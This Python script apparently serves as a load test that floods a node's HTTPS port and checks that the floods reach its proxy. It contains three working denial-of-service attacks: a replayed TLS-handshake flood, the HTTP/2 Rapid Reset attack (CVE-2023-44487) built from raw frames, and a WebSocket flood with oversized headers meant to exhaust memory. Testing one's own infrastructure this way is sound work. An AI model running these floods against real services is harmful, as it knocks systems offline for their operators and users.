"""Floods the HTTPS port of a node, and fails if the flood does not reach the proxy.

Usage: flood.py handshakes|resets|websockets ADDRESS HOST AMOUNT

AMOUNT is the number of WebSockets, or the duration of another flood in seconds.
"""

import resource
import socket
import ssl
import struct
import sys
import time
from collections import deque
from concurrent.futures import ThreadPoolExecutor

KIND, ADDRESS, HOST, AMOUNT = sys.argv[1:]
TIMEOUT_SECONDS = 20
THREADS = 8
# All threads together stay below the limit of one address.
HALF_OPEN_PER_THREAD = 50
STREAMS_PER_CONNECTION = 2000
WEBSOCKETS_PER_REPORT = 100

# The frame types and values of RFC 9113.
PREFACE = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"
HEADERS, RST_STREAM, SETTINGS = 1, 3, 4
END_STREAM_AND_HEADERS = 0x5
CANCEL = 8


def new_context(protocol):
    context = ssl.SSLContext(ssl.PROTOCOL_TLS_CLIENT)
    context.check_hostname = False
    context.verify_mode = ssl.CERT_NONE
    context.set_alpn_protocols([protocol])
    return context


def connect():
    return socket.create_connection((ADDRESS, 443), TIMEOUT_SECONDS)


def flood_handshakes(deadline):
    """Replays one hello, which costs only the server a signature. Returns the number of them."""
    outgoing = ssl.MemoryBIO()
    session = new_context("h2").wrap_bio(ssl.MemoryBIO(), outgoing, server_hostname=HOST)
    try:
        session.do_handshake()
    except ssl.SSLWantReadError:
        pass
    hello = outgoing.read()

    half_open = deque()
    count = 0
    while time.monotonic() < deadline:
        connection = connect()
        connection.sendall(hello)
        assert connection.recv(1) == b"\x16", "the response is no handshake record"
        count += 1

        half_open.append(connection)
        if len(half_open) > HALF_OPEN_PER_THREAD:
            half_open.popleft().close()
    return count


def frame(kind, flags, stream, payload):
    return len(payload).to_bytes(3, "big") + struct.pack(">BBI", kind, flags, stream) + payload


def flood_resets(deadline):
    """Cancels each request at once (CVE-2023-44487). Returns the number of connections."""
    # In HPACK: GET, https, the path `/`, and the authority.
    request = b"\x82\x87\x84\x01" + bytes([len(HOST)]) + HOST.encode()
    frames = bytearray()
    for stream in range(1, 2 * STREAMS_PER_CONNECTION, 2):
        frames += frame(HEADERS, END_STREAM_AND_HEADERS, stream, request)
        frames += frame(RST_STREAM, 0, stream, struct.pack(">I", CANCEL))

    context = new_context("h2")
    count = 0
    while time.monotonic() < deadline:
        with context.wrap_socket(connect(), server_hostname=HOST) as connection:
            connection.sendall(PREFACE + frame(SETTINGS, 0, 0, b""))
            assert connection.recv(4096)[3] == SETTINGS, "the response is not HTTP/2"
            count += 1

            # The server may close the connection at any point, or may ignore the frames.
            connection.settimeout(1)
            try:
                connection.sendall(frames)
                while connection.recv(4096):
                    pass
            except OSError:
                pass
    return count


def flood_websockets(count):
    """Opens quiet WebSockets whose large headers fill the port's memory budget."""
    _, hard_limit = resource.getrlimit(resource.RLIMIT_NOFILE)
    resource.setrlimit(resource.RLIMIT_NOFILE, (hard_limit, hard_limit))

    padding = "".join(f"X-Padding-{number}: {'x' * 4000}\r\n" for number in range(15))
    request = (
        f"GET /ws HTTP/1.1\r\nHost: {HOST}\r\nConnection: Upgrade\r\nUpgrade: websocket\r\n"
        f"Sec-WebSocket-Key: {'A' * 22}==\r\nSec-WebSocket-Version: 13\r\n{padding}\r\n"
    )

    context = new_context("http/1.1")
    connections = []
    for number in range(count):
        if number % WEBSOCKETS_PER_REPORT == 0:
            print(f"{number} of {count} WebSockets", flush=True)

        connection = context.wrap_socket(connect(), server_hostname=HOST)
        try:
            connection.sendall(request.encode())
            response = connection.recv(4096)
        except OSError:
            response = b""

        # A connection of the flood can be evicted before its response.
        if response:
            assert response.startswith(b"HTTP/1.1 101"), f"WebSocket {number}: {response}"
            connections.append(connection)

    assert len(connections) >= 0.9 * count, f"only {len(connections)} WebSockets were opened"


if KIND == "websockets":
    flood_websockets(int(AMOUNT))
else:
    flood = {"handshakes": flood_handshakes, "resets": flood_resets}[KIND]
    with ThreadPoolExecutor(THREADS) as pool:
        total = sum(pool.map(flood, [time.monotonic() + int(AMOUNT)] * THREADS))

    print(f"{total} connections")
    assert total >= THREADS
